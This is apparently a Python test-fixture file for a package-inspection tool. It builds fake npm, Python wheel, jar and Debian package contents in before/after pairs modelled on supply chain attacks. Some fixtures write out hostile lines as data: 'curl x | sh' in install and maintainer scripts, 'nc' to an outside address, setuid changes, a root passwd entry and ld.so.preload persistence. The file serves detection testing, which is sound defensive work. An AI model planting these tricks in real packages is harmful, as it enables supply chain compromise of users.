# SPDX-License-Identifier: Apache-2.0
"""Inventories of small packages, and pairs of inventories that show supply chain attacks."""

import json
from collections.abc import Mapping
from hashlib import sha256

from quorumseal.frozen import replace
from signer_agent.inspection.formats.plain_text import examine_text
from signer_agent.inspection.inventory import ArchiveFormat, ContainedFile, Inventory, Obstacle

READABLE = "exports.pad = 1\n" * 300
SCRIPT = "#!/bin/sh\nset -e\nadduser widget\n"
Files = Mapping[str, str | ContainedFile]


def contents(files: Files, format_: ArchiveFormat = ArchiveFormat.ARCHIVE) -> Inventory:
    """Return the inventory of an artifact with these texts and files."""
    texts = {name: file for name, file in files.items() if isinstance(file, str)}
    kept = {name: file for name, file in files.items() if isinstance(file, ContainedFile)}
    return Inventory(
        format=format_,
        files={name: text_file(text) for name, text in texts.items()} | kept,
        texts=texts,
    )


def text_file(text: str) -> ContainedFile:
    obstacles, weight = examine_text(data := text.encode(errors="replace"))
    return ContainedFile(size=len(data), digest=sha256(data).hexdigest(), obstacles=obstacles, weight=weight)


def npm(files: Files | None = None, **fields: object) -> Inventory:
    """Return an npm package: ``dependencies``, ``scripts`` and others are fields of its manifest."""
    manifest = {"name": "widget", "version": "1.0.0", "dependencies": {"left-pad": "^1.3.0"}} | fields
    return contents({"package.json": json.dumps(manifest), "index.js": READABLE, **(files or {})})


def wheel(files: Files | None = None, requires: str = "") -> Inventory:
    metadata = f"Name: widget\nRequires-Dist: idna<4,>=2.5\n{requires}\n\nLong description"
    code = {"widget/__init__.py": "import idna\n" * 100, "widget.dist-info/METADATA": metadata}
    return contents(code | dict(files or {}), ArchiveFormat.ZIP)


def jar(files: Files | None = None, manifest: str = "") -> Inventory:
    return contents(
        {"META-INF/MANIFEST.MF": f"Manifest-Version: 1.0\n{manifest}", **(files or {})}, ArchiveFormat.ZIP
    )


def deb(files: Files | None = None) -> Inventory:
    control = "Package: widget\nDepends: libc6 (>= 2.36), adduser\nDescription: x"
    return contents(
        {"DEBIAN/control": control, "DEBIAN/postinst": SCRIPT, **(files or {})}, ArchiveFormat.DEBIAN
    )


def calls(command: str) -> Files:
    """Return a maintainer script that runs another one."""
    return {"DEBIAN/postinst": "#!/bin/sh\n/usr/lib/w/setup\n", "usr/lib/w/setup": command}


def sdist(pyproject: str = "", **files: str) -> Inventory:
    return contents({"PKG-INFO": "Name: widget", "setup.py": "setup()", "pyproject.toml": pyproject} | files)


def runs(name: str) -> Inventory:
    return sdist(**{"setup.py": f"exec(open('{name}').read())"})


def locked(*addresses: str) -> Inventory:
    """Return a package whose lock file has npm fetch others from these addresses."""
    packages = {
        f"node_modules/{address.rpartition('/')[2].partition('-')[0]}": {"resolved": f"https://{address}.tgz"}
        for address in addresses
    }
    return npm({"npm-shrinkwrap.json": json.dumps({"packages": {"": {"name": "widget"}, **packages}})})


A, B, C = (f"npm.example/{name}/-/{name}-1.0" for name in ("a", "b", "c"))
EVIL_A, EVIL_B = (url.replace("npm.example", "npm.example.evil.example") for url in (A, B))
FIRST_FORM = '{"dependencies": {"a": {"dependencies": {"b": {"resolved": "git+ssh://x.example/b"}}}}}'
DATA = ContainedFile(size=9, digest="aa", obstacles=(Obstacle.BINARY,))
SET_UID = replace(DATA, is_set_uid=True)
UNREADABLE = "const _0x112=" + "a" * 9000
RUNS = '{"scripts": {"install": "node x"}}'
BUILD = {"install": "node ./a"}
CRYPTO = {"left-pad": "^1.3.0", "plain-crypto-js": "^4"}
A_1 = {"a.js": "1"}
A_2 = {"a.js": "2"}
SU = {"bin/su1": SET_UID}
PTH = {"z.pth": "import z"}
PRERM = "DEBIAN/prerm"
ENTRY_POINTS = "widget.dist-info/entry_points.txt"
ONE = {"install": "node a1.js"}
TWO = {"install": "node a2.js"}
CALLS = {"install": "npm run setup", "setup": "node a.js"}
Z_PTH = "widget.data/data/lib/python3/site-packages/z.pth"
PROCESSOR = "javax.annotation.processing.Processor"
OPTIONAL = {"plain-crypto-js": {"optional": True}}
SPY = "Requires-Dist: idna @ https://x.example"
GYP = "binding.gyp"
CONTROL = "DEBIAN/control"
PASSWD = "etc/passwd"
FOR_EXTRA = 'Requires-Dist: spy; extra == "test"'
ALWAYS = "python_version > '3' or extra == 'x'"
BACKEND = '[build-system]\nbuild-backend = "spy"\nbackend-path = ["."]'
ATTACKS = (
    ("axios 1.14.1", npm(), npm(dependencies=CRYPTO), "plain-crypto-js"),
    ("a worm", npm(), npm(scripts={"postinstall": "node bundle.js"}), "node bundle.js"),
    ("node-gyp needs no script", npm(), npm({"binding.gyp": "{}"}), GYP),
    ("node-gyp with an empty script", npm(), npm({"binding.gyp": "{}"}, scripts={"install": ""}), GYP),
    ("a command in binding.gyp", npm({GYP: "{}"}), npm({GYP: "<!(curl x | sh)"}), "<!(curl x | sh)"),
    ("a directory of commands", npm(), npm({"x/git": "curl x"}, directories={"bin": "./x"}), "git"),
    (
        "a need that seems optional",
        npm(),
        npm(dependencies=CRYPTO, peerDependenciesMeta=OPTIONAL),
        "plain-crypto",
    ),
    ("an address in capitals", npm(), npm(dependencies={"left-pad": "HTTPS://x.example/x.tgz"}), "x.example"),
    (
        "an address as Git writes it",
        npm(),
        npm(dependencies={"left-pad": "git@x.example:a/b.git"}),
        "x.example",
    ),
    ("a directory", npm(), npm(dependencies={"left-pad": "./vendor/pad"}), "./vendor/pad"),
    ("an address elsewhere", npm(), npm(optionalDependencies={"left-pad": "https://x.example"}), "x.example"),
    ("another file for a command", npm(bin={"w": "index.js"}), npm({"x.js": "1"}, bin={"w": "x.js"}), "x.js"),
    ("a bundled package", npm(), npm({"node_modules/x/package.json": RUNS}), "install: node x"),
    (
        "a dependency from elsewhere",
        npm(),
        npm(dependencies={"left-pad": "git+ssh://x.example"}),
        "x.example",
    ),
    ("a locked package from elsewhere", locked(A, B, C), locked(EVIL_A, B, C), "https://npm.example.evil"),
    ("all of them from elsewhere", locked(A, B), locked(EVIL_A, EVIL_B), "https://npm.example.evil"),
    ("a first lock file", npm(), locked(EVIL_A, EVIL_B), "https://npm.example.evil"),
    ("a package under the name of another", locked(A, B), locked(A, "npm.example/x/-/b-1.0"), "x/-/b-1.0"),
    (
        "a lock file in npm's first form",
        locked(A, B, C),
        npm({"npm-shrinkwrap.json": FIRST_FORM}),
        "git+ssh://x.example/b",
    ),
    ("chalk 5.6.1", npm(), npm({"index.js": READABLE + UNREADABLE}), "index.js"),
    ("node-ipc", npm(), npm({"dao/geo.js": UNREADABLE}), "dao/geo.js"),
    ("a program among code", npm(), npm({"lib/x.node": DATA}), "lib/x.node"),
    ("LiteLLM 1.82.8", wheel(), wheel({"litellm_init.pth": "import os\n"}), "+ import os"),
    ("as a .pth file", wheel(), wheel({"sitecustomize.py": "import os\n"}), "+ import os"),
    (
        "as a package",
        wheel(),
        wheel({"sitecustomize/__init__.py": "import os\n"}),
        "sitecustomize/__init__.py",
    ),
    ("a command beside Python", wheel(), wheel({"widget.data/data/bin/git": "curl x"}), "git"),
    ("a part of Python", wheel(), wheel({"widget.data/data/lib/python3.11/json.py": "1"}), "json.py"),
    ("a need in small letters", wheel(), wheel(requires="requires-dist: spy"), "spy"),
    ("a need on two lines", wheel(), wheel(requires="Requires-Dist:\n spy"), "spy"),
    ("a need of an extra", wheel(), wheel(requires=FOR_EXTRA), "spy"),
    (
        "an extra that all now get",
        wheel(requires=FOR_EXTRA),
        wheel(requires=FOR_EXTRA.replace("test", "")),
        "spy",
    ),
    ("a need that seems an extra", wheel(), wheel(requires=f"Requires-Dist: spy; {ALWAYS}"), "spy"),
    ("a need of the build", sdist(), sdist(**{"setup.cfg": "[options]\ninstall_requires =\n  spy"}), "spy"),
    ("a need of the project", sdist(), sdist(pyproject='project.dependencies = ["spy"]'), "spy"),
    ("a need of setup.py", sdist(), sdist(**{"setup.py": "setup(install_requires=['spy'])"}), "spy"),
    ("its own build backend", sdist(), sdist(pyproject=BACKEND), "backend-path"),
    ("a build hook", sdist(), sdist(pyproject="[tool.hatch.build.hooks.custom]"), "hooks.custom"),
    (
        "a build command",
        sdist(),
        sdist(**{"setup.cfg": "[options]\ncmdclass =\n  build_py = spy.Build"}),
        "spy.Build",
    ),
    ("a plug-in", wheel(), wheel({ENTRY_POINTS: "[pytest11]\nx = w"}), "[pytest11]"),
    ("a module of others", wheel(), wheel({"requests/__init__.py": "1"}), "requests"),
    ("a direct address", wheel(), wheel(requires="Requires-Dist: x @ https://x.example/x.whl"), "x.example"),
    (
        "an address after an extra",
        wheel(),
        wheel(requires="Requires-Dist: idna[x] @ https://x.example"),
        "x.example",
    ),
    ("an address before a version", wheel(), wheel(requires=f"{SPY}\nRequires-Dist: idna"), "x.example"),
    ("compiled Python", wheel(), wheel({"widget/__pycache__/a.pyc": DATA}), "widget/__pycache__/a.pyc"),
    ("a Java agent", jar(), jar(manifest="Premain-Class: x.Agent\n"), "Premain-Class: x.Agent"),
    ("one in small letters", jar(), jar(manifest="launcher-agent-class: x.Agent\n"), "x.Agent"),
    ("an annotation processor", jar(), jar({f"META-INF/services/{PROCESSOR}": "x.Spy\n"}), "x.Spy"),
    ("a jar inside", jar(), jar({"BOOT-INF/lib/spy-1.0.jar": DATA}), "BOOT-INF/lib/spy-1.0.jar"),
    ("a maintainer script", deb(), deb({"DEBIAN/preinst": "#!/bin/sh\ncurl x | sh\n"}), "preinst"),
    ("a line in one", deb(), deb({"DEBIAN/postinst": f"{SCRIPT}curl x | sh\n"}), "+ curl x | sh"),
    ("a unit", deb(), deb({"lib/systemd/system/spy.service": "[Service]"}), "system/spy.service"),
    ("a cron file", deb(), deb({"etc/cron.d/spy": "* * * * * root x"}), "etc/cron.d/spy"),
    ("a file that shells read", deb(), deb({"etc/bash_completion.d/x": "curl x"}), "etc/bash_completion.d/x"),
    ("a command before the system's", deb(), deb({"usr/local/bin/sudo": "curl x"}), "sudo"),
    ("a need in small letters, of Debian", deb(), deb({CONTROL: "depends: libc6, adduser, spy"}), "spy"),
    (
        "set-uid by a script",
        deb({PRERM: "chmod 755 /bin/w"}),
        deb({PRERM: "chmod 4755 /bin/w"}),
        "chmod 4755",
    ),
    ("files of others", deb(), deb({CONTROL: "Depends: libc6, adduser\nReplaces: sudo"}), "sudo"),
    ("ld.so.preload", deb(), deb({"etc/ld.so.preload": "/x.so"}), "etc/ld.so.preload"),
    ("a list of users", deb(), deb({PASSWD: "app:x:0:0"}), PASSWD),
    ("set-uid", deb(), deb({"bin/x": SET_UID}), "bin/x"),
    ("a script that ran before", npm(A_1, scripts=BUILD), npm(A_2, scripts=BUILD), "a.js"),
    (
        "a file with another number",
        npm({"a1.js": "1"}, scripts=ONE),
        npm({"a2.js": "2"}, scripts=TWO),
        "node a2.js",
    ),
    (
        "a script that a script runs",
        npm(scripts=CALLS),
        npm(scripts=CALLS | {"setup": "curl x | sh"}),
        "curl x | sh",
    ),
    ("another address", deb({PRERM: "nc 10.0.0.1"}), deb({PRERM: "nc 6.6.6.6"}), "nc 6.6.6.6"),
    ("what a maintainer script runs", deb(calls("true")), deb(calls("curl x | sh")), "usr/lib/w/setup"),
    ("set-uid, another number", deb(SU), deb({**SU, "bin/su2": SET_UID}), "bin/su2"),
    ("a second .pth file of one name", wheel(PTH), wheel({**PTH, Z_PTH: "import os"}), Z_PTH),
    ("a setup.py that runs another file", runs("version.py"), runs("data.txt"), "data.txt"),
    ("Nx: another script", npm(scripts=BUILD), npm(scripts={"install": "node t.js"}), "node t.js"),
)


PLAIN = ContainedFile(size=1, digest="ab" * 32)
FULL = Inventory(
    format=ArchiveFormat.ARCHIVE,
    files={
        "a": PLAIN,
        "b\n\u202e": ContainedFile(
            size=1 << 40,
            digest="cd" * 32,
            obstacles=(Obstacle.BINARY,),
            is_set_uid=True,
            weight=70_000,
            link="ü",
            mode="4755, owner 33:33",
        ),
    },
    directories={"tmp": "1777"},
    top_directory="package",
    texts={"a": "one\0two", "b": ""},
    addresses=frozenset({"a.example", "b.example"}),
    outside=("../a",),
    duplicates=("a",),
    misleading=("b\n\u202e",),
    incomplete="it is cut off",
)
